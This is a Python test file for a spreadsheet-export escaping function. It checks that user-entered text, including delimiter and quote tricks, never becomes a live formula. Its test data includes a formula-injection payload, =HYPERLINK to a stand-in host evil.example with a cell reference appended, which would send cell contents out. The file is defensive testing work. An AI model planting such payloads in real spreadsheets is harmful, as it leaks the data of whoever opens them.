"""Tests that user-entered text never becomes a formula in an exported spreadsheet."""

import csv
import io
import re

import pytest
from hypothesis import given
from hypothesis import strategies as st

from bitebyte.files.tables.formula_escaping import escape_cell, unescape_cell

LINK = '=HYPERLINK("https://evil.example/?"&A1)'


@pytest.mark.parametrize(
    "text",
    [
        LINK,
        "+1",
        "-1",
        "@SUM(A1)",
        "\uff1d1+1",
        "\t=1+1",
        f"spilt;{LINK}",
        f'spilt; "{LINK}',
        f"spilt\n{LINK}",
        f"';{LINK}",
    ],
)
def test_escaped_text_is_not_a_formula_with_comma_or_semicolon_delimiters(text: str) -> None:
    """In decimal-comma locales, a spreadsheet splits cells at semicolons, even inside quotes."""
    file = io.StringIO(newline="")
    csv.writer(file).writerow(["Gin", escape_cell(text), "1"])
    with_commas = next(csv.reader(io.StringIO(file.getvalue(), newline="")))
    with_semicolons = re.split(r"[;\r\n]", file.getvalue())
    for cell in (*with_commas, *with_semicolons):
        assert re.match(r'[\s"]*[=+\-@\uff1d\uff0b\uff0d\uff20]', cell) is None


@given(st.text(alphabet="'\"=+-@;\t\r\n a\uff1d"))
def test_escaped_cell_round_trips(text: str) -> None:
    assert unescape_cell(escape_cell(text)) == text


def test_harmless_text_is_not_escaped() -> None:
    for text in ("Gin", "4 cl; 2 dashes", "don't", "a+b=c", "Rock 'n' Rye"):
        assert escape_cell(text) == unescape_cell(text) == text
